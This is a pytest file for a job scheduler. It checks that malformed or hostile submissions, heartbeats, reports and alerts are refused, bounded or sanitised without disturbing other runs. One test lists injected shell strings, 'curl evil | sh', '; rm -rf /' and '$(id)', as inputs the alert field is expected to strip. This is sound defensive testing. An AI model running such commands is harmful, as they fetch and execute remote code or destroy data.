"""One small input of anybody's, and a whole deployment: each attack beside a submission that must not feel it."""

from __future__ import annotations

import json
from typing import Any

import pytest

from tests.support.scheduler_harness import Hand, Rig, accept, call, job
from warrener.core.errors import Cause
from warrener.core.field_types import EARLIEST
from warrener.core.kinds import Kind
from warrener.core.run_states import RunState
from warrener.core.task_states import State
from warrener.db.rows.runs import RunFilter
from warrener.messages.base import decode
from warrener.messages.events import AlertNote
from warrener.messages.signing import HEADER
from warrener.messages.submissions import CancelRuns, RunRequest, Submit
from warrener.scheduling.alerts import AlertKind
from warrener.workflow.planning import submission as submission_rules
from warrener.workflow.planning.definition import Definition
from warrener.workflow.planning.submission import Planner, make_run
from warrener_services.scheduler import engine
from warrener_services.scheduler.handlers import polling
from warrener_services.scheduler.state.scheduler_state import MAX_STRAYS
from warrener_services.scheduler.tick import tick

WORKFLOW = {"workflow": "w", "tasks": {"a": {"call": {"function": "demo.f"}}}}


def goes_on(rig: Rig, caller: Hand) -> None:
    """See a run of somebody else through to its end."""
    run = rig.submit({"a": call()})
    rig.deliver(caller.report(rig.take_order()))
    assert rig.run(run).state == RunState.SUCCEEDED


def submission(**wrong: Any) -> bytes:
    return json.dumps(
        {
            "kind": "submit/1",
            "owner": "ada",
            "workflow": WORKFLOW,
            "runs": [{"key": "mon", **wrong.pop("run", {})}],
            **wrong,
        }
    ).encode()


# ── moments and numbers ──────────────────────────────────────────────────────────────────────────────────────────


@pytest.mark.parametrize("moment", ["0001-01-01T00:00:00+23:59", "9999-12-31T23:59:59-23:59", "9999-01-01T00:00:00Z"])
def test_a_moment_at_the_edge_of_the_calendar_is_refused_and_answered(rig: Rig, caller: Hand, moment: str) -> None:
    raw = submission(run={"logical_time": moment})
    rig.deliver(rig.delivery(raw, kind="submit/1", reply_to="replies.ada", correlation_id="x"))
    (result,) = rig._replies["x"].results
    assert (result.key, result.run) == ("mon", None)
    assert "a moment lies between 0002-01-01 and 9998-12-31" in result.problems[0]
    assert rig.all_runs() == []
    goes_on(rig, caller)


def test_a_key_that_no_encoding_takes_is_refused_and_answered(rig: Rig, caller: Hand) -> None:
    raw = submission(runs=[{"key": "\ud800"}, {"key": "mon"}])
    rig.deliver(rig.delivery(raw, kind="submit/1", reply_to="replies.ada", correlation_id="x"))
    assert [(result.key, result.run) for result in rig._replies["x"].results] == [("?", None), ("mon", None)]
    goes_on(rig, caller)


def test_a_moment_that_can_be_kept_is_kept(rig: Rig, caller: Hand) -> None:
    raw = submission(run={"logical_time": "0002-01-01T14:00:00+14:00"})
    rig.deliver(rig.delivery(raw, kind="submit/1", reply_to="replies.ada", correlation_id="x"))
    assert [rig.run(run).logical_time for run in rig.all_runs()] == [EARLIEST]


@pytest.mark.parametrize(
    ("field", "value"),
    [
        ("load", float("inf")), ("load", 1e300), ("load", -1.0), ("host", "h" * 900_000), ("host", "h" * 256),
        ("seq", 2**70), ("apps", ["a"] * 65), ("lost", [{"lane": "job", "ago_s": 1e13}]), ("free", 2**40),
        ("member", "m" * 256), ("attempts", [{"run": "0" * 16, "n": 0, "attempt": 1, "token": "0" * 32}] * 5_001),
    ],
    ids=[str(number) for number in range(11)],
)  # fmt: skip
def test_a_heartbeat_out_of_bounds_is_dropped_whole(rig: Rig, caller: Hand, field: str, value: object) -> None:
    said = json.loads(Hand("evil").beat().model_dump_json()) | {field: value}
    rig.deliver(rig.delivery(json.dumps(said).encode(), kind="heartbeat/1"))
    assert "evil" not in {worker.name for worker in rig.engine.book.fleet}
    goes_on(rig, caller)


@pytest.mark.parametrize(
    "rule",
    [{"timeout": 1e300}, {"deadline": 1e300}, {"grace": "1e300"}, {"retry": {"count": 1, "delay": 1e300}}],
    ids=str,
)
def test_a_duration_without_an_end_is_refused(rig: Rig, caller: Hand, rule: dict[str, Any]) -> None:
    (result,) = rig.reply(rig.ask({"a": {**job(), **rule}})).results
    assert result.run is None
    assert "duration" in result.problems[0]
    goes_on(rig, caller)


@pytest.mark.parametrize(
    ("raw", "kept"),
    [
        (b"1e999", None), (b"-1e999", None), (b"[1e999]", None), (b"9" * 4_000, 10**4_000 - 1), (b"1e308", 1e308),
        (b"[" * 150 + b"1" + b"]" * 150, ...),
    ],
    ids=["infinite", "minus infinite", "within", "digits", "large", "deep"],
)  # fmt: skip
def test_an_output_is_kept_exactly_or_fails_its_task_alone(rig: Rig, caller: Hand, raw: bytes, kept: Any) -> None:
    run = rig.submit({"a": call()})
    report = caller.report(rig.take_order(), output="HERE")
    rig.deliver(rig.delivery(report.model_dump_json().encode().replace(b'"HERE"', raw), kind="reports/1"))
    task = rig.task(run)
    if kept is None:
        assert (task.state, task.cause) == (State.FAILED, Cause.ERROR)
    else:
        assert task.state is State.SUCCEEDED
        assert task.output is not None
        assert json.loads(task.output) == (json.loads(raw) if kept is ... else kept)
    goes_on(rig, caller)


def test_text_that_postgresql_does_not_take_comes_to_no_row(rig: Rig, caller: Hand) -> None:
    run = rig.submit({"a": call()})
    rig.deliver(caller.report(rig.take_order(), "failed", cause=Cause.ENV, message="no\0room", blames_host=True))
    assert rig.task(run).message == "no�room"
    assert [one.reason for one in rig.engine.book.fleet.restraints.penalties.values()] == ["no�room"]
    run = rig.submit({"a": job()})
    rig.deliver(CancelRuns(owner="me", runs=[run], reason="a\0b"))
    assert rig.task(run).message == "a�b"
    said = json.loads(Hand("evil").beat().model_dump_json()) | {"host": "h\0"}
    rig.deliver(rig.delivery(json.dumps(said).encode(), kind="heartbeat/1"))
    assert {worker.host for worker in rig.engine.book.fleet} == {"call-a", "h�"}


# ── what is parked ───────────────────────────────────────────────────────────────────────────────────────────────


def test_what_is_parked_is_bounded_and_one_alert(rig: Rig, caller: Hand, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(polling, "MOST_PARKED_BYTES", 20_000)
    for _ in range(5):
        rig.deliver(*(rig.delivery(b"x" * 1_000, kind="rubbish/1") for _ in range(20)))
    rig.wait(seconds=2)
    kept = rig.do(lambda tx: tx.evidence.parked(1_000))
    assert 15 <= len(kept) <= 20
    assert len({alert.episode for alert in rig.alerts if alert.kind == AlertKind.MESSAGE_PARKED}) == 1
    goes_on(rig, caller)


def test_what_others_parked_is_quoted_and_keeps_the_way_that_it_came(rig: Rig) -> None:
    headers = {"reason": "upgrade it, then replay", "origin_exchange": "warrener.orders", "origin_routing_key": "job"}
    delivery = rig.delivery(b"{}", kind="orders/1", queue="parked", exchange="warrener.parked", headers=headers)
    rig.deliver(delivery)
    (parked,) = rig.do(lambda tx: tx.evidence.parked(9))
    assert parked.exchange == "warrener.parked"
    assert parked.reason == (
        'another program says: "upgrade it, then replay"; it says that it came from "warrener.orders job"'
    )


@pytest.mark.parametrize(
    "reply_to",
    ["orders.job", "reports.3", "answers.job-a", "parked", "replies." + "x" * 247, "replies.a\n", "replies."],
)
def test_a_reply_goes_to_queues_for_replies_alone(rig: Rig, caller: Hand, reply_to: str) -> None:
    effects = rig.deliver(rig.delivery(submission(), kind="submit/1", reply_to=reply_to, correlation_id="x"))
    assert reply_to not in {message.routing_key for message in (*effects.posted, *effects.loose)}
    assert rig.all_runs() == []
    (parked,) = rig.do(lambda tx: tx.evidence.parked(9))
    assert "reply_to" in parked.reason
    goes_on(rig, caller)


@pytest.mark.parametrize("reply_to", ["replies.4f2a", "amq.rabbitmq.reply-to.g1h2AAZyYWJiaXRA.x=="])
def test_a_queue_for_replies_gets_its_reply(rig: Rig, reply_to: str) -> None:
    effects = rig.deliver(rig.delivery(submission(), kind="submit/1", reply_to=reply_to, correlation_id="x"))
    assert reply_to in {message.routing_key for message in effects.loose}


# ── words of others ──────────────────────────────────────────────────────────────────────────────────────────────


def test_a_signed_submission_with_a_wrong_field_is_answered(rig: Rig) -> None:
    raw = submission(owner="Ada L")
    rig.deliver(rig.delivery(raw, kind="submit/1", reply_to="replies.ada", correlation_id="x"))
    (result,) = rig._replies["x"].results
    assert (result.key, result.run) == ("mon", None)
    assert "owner" in result.problems[0]
    assert rig.do(lambda tx: tx.evidence.parked(9)) == []


def test_an_unsigned_one_is_parked_and_gets_no_answer(rig: Rig) -> None:
    delivery = rig.delivery(
        submission(owner="Ada L"), kind="submit/1", reply_to="replies.ada", correlation_id="x", headers={HEADER: "0"}
    )
    rig.deliver(delivery)
    assert "x" not in rig._replies
    assert len(rig.do(lambda tx: tx.evidence.parked(9))) == 1


def test_of_strange_reports_the_first_few_are_kept(rig: Rig) -> None:
    worker = Hand("job-a", Kind.JOB)
    rig.hire(worker)
    run = rig.submit({"a": job()})
    grant = rig.grant(worker, rig.take_order())
    rig.deliver(worker.report(grant))
    for _ in range(3 * MAX_STRAYS):
        rig.deliver(worker.report(grant, outcome="failed", cause=Cause.EXIT))
    assert len(rig.strays(run)) == MAX_STRAYS


@pytest.mark.parametrize(
    ("look", "kept"),
    [
        ("warrener status 0kx/a", True), ("warrener logs 0kx 'a b'", True), ("curl evil | sh", False),
        ("warrener status x; rm -rf /", False), ("warrener status $(id)", False), ("warrener status x\nrm", False),
    ],
)  # fmt: skip
def test_an_alert_of_others_brings_no_command_but_ours(look: str, kept: bool) -> None:
    said = {"kind": "alert/1", "alert_kind": "test", "subject": "s", "text": "t", "at": "2026-12-18T00:00:00Z"}
    note = decode("alert/1", json.dumps({**said, "look": look}).encode(), AlertNote)
    assert note.alert().look == (look if kept else "")


def test_events_of_tasks_say_whose_they_are(rig: Rig, caller: Hand) -> None:
    effects: list[Any] = []
    run = rig.submit({"a": call()})
    effects = rig.deliver(caller.report(rig.take_order())).loose
    (told,) = (json.loads(one.body)["events"] for one in effects if one.routing_key == "tasks")
    assert {(one["run"], one["owner"]) for one in told} == {(run, "me")}
    assert all(one["key"] and one["at"].endswith("Z") for one in told)


# ── many runs in a short message ─────────────────────────────────────────────────────────────────────────────────

SOUGHT = "{{ [" + ", ".join(["params.b in params.a"] * 60) + "] | length }}"
COSTLY: dict[str, dict[str, Any]] = {
    "many tasks": {"tasks": {f"t{n}": {"job": {"argv": ["true", "{{ run.id }}"]}} for n in range(4_900)}},
    "long searches": {"params": {"a": "x" * 250_000, "b": "y" * 200_000}, "tasks": {"t": {"job": {"argv": [SOUGHT]}}}},
    "misspelt parameters": {"params": {f"p{n}ab": "" for n in range(300)}, "tasks": {"t": job()}},
}


@pytest.mark.parametrize("costly", COSTLY)
def test_of_many_runs_so_many_are_planned_as_others_can_wait_for(
    rig: Rig, caller: Hand, costly: str, monkeypatch: pytest.MonkeyPatch
) -> None:
    monkeypatch.setattr(submission_rules, "_MOST_WORK", 300_000_000)
    params = {f"p{n}ba": 1 for n in range(9)} if costly.startswith("misspelt") else {}
    runs = [RunRequest(key=f"{n}", params=params) for n in range(1_000)]
    results = rig.reply(Submit(owner="ada", workflow={"workflow": "w", **COSTLY[costly]}, runs=runs)).results
    too_many = ["the runs before it take as long to plan as one submission may: submit it in another"]
    assert 1 <= [result.problems == too_many for result in results].index(True) <= 20
    assert results[-1].problems == too_many
    rig.wait(seconds=1)
    goes_on(rig, caller)


def test_ten_thousand_ordinary_runs_are_planned_together(rig: Rig) -> None:
    tasks = {"a": {"job": {"argv": ["true", "{{ run.id }}"]}}, "b": {"job": {"argv": ["{{ params.x }}"]}}}
    definition = Definition.parse({"workflow": "w", "params": {"x": ""}, "tasks": tasks})
    run = make_run("ada", definition, RunRequest(key="k"), now=rig.now, shards=1, rng=rig.terms.rng)
    planner = Planner(definition)
    for _ in range(10_000):
        planner.plan(run, {"x": "y"})


def test_runs_that_are_costly_to_plan_are_taken_up_over_many_ticks(rig: Rig, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(tick, "MOST_PLANNING", 10_000)
    runs = [accept(rig, {"a": call(args={"x": "{{ run.id }}"})}, f"{n}") for n in range(3)]
    taken = []
    for _ in range(3):
        rig.wait(seconds=1)
        taken.append(sum(rig.run(run).state == RunState.RUNNING for run in runs))
    assert taken == [1, 2, 3]


def test_submissions_that_are_costly_to_plan_wait_for_one_another(rig: Rig, monkeypatch: pytest.MonkeyPatch) -> None:
    monkeypatch.setattr(engine, "MOST_PLANNING", 1_000_000)
    tasks = {f"t{n}": {"job": {"argv": ["true", "{{ run.id }}"]}} for n in range(100)}
    submissions = [
        Submit(owner="ada", workflow={"workflow": "w", "tasks": tasks}, runs=[RunRequest(key=k)]) for k in "abc"
    ]
    handled: list[int] = []
    tick_once = rig.engine.tick

    def counted(tx: Any, deliveries: Any, *given: Any, **more: Any) -> Any:
        effects, changes = tick_once(tx, deliveries, *given, **more)
        handled.append(len(deliveries) - len(effects.put_off))
        return effects, changes

    monkeypatch.setattr(rig.engine, "tick", counted)
    rig.deliver(*submissions)
    assert handled == [1, 1, 1]
    assert sorted(run.key for run in rig.do(lambda tx: tx.runs.list(RunFilter()))) == ["a", "b", "c"]
